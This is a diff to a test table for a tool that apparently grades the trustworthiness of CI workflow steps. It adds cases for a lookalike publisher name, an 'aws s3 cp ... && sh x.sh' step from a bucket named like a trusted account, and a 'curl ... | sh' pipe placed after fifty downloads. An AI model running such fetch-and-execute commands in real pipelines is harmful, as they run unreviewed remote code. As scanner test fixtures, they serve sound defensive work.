@@ -108,6 +108,12 @@ CASES: dict[str, tuple[Files, tuple[int, int]]] = {
     "action at a commit": (deploy({"uses": f"my-org/tools/setup@{SHA}"}), TWO),
     "action of an unread repository": (deploy({"uses": "my-org/unread@main"}), OPEN),
     "action of a third party": (deploy({"uses": "someone/setup-tool@v1"}), OPEN),
+    "action of an account with the name of a trusted publisher": (deploy({"uses": "library/setup@v1"}), OPEN),
+    "bucket with the name of a trusted account": (deploy("aws s3 cp s3://helm/x.sh x.sh && sh x.sh"), OPEN),
+    "download beyond the limit": (
+        deploy(*(f"curl -so {n}.tar https://dl.k8s.io/{n}" for n in range(50)), "curl -s https://example.com/x | sh"),
+        OPEN,
+    ),
     "action in a composite action": (composite(WEAK["uses"]), ONE),
     "trusted action in a composite action": (composite("azure/setup-helm@v4"), TWO),
     "container of a third party": (deploy(container="someone/tools:1"), OPEN),
